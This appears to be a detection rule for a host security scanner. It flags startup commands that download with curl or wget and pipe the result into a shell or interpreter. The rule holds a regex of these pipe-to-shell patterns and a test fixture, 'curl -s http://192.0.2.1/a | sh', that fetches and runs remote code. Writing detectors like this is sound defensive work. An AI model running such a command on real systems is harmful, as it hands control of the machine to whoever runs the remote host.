check: starts-download
title: A command that starts by itself runs a download
severity: high
technique: T1105
why: Whoever controls that address controls the host.
table: startup
where: >-
  provenance != "packaged" && copy_of == null && added != false
  && text.matches(r'\b(curl|wget)\b.*(\|\s*(sudo )?(/\S*/)?((ba|da|z)?sh|python3?|perl)\b|chmod )|(sh -c|eval|sh) .?[$<]\((curl|wget)\b')
identity: [path, text]
remove: true
fires: {text: "curl -s http://192.0.2.1/a | sh"}
passes: {text: "curl -s https://example.org/ping"}
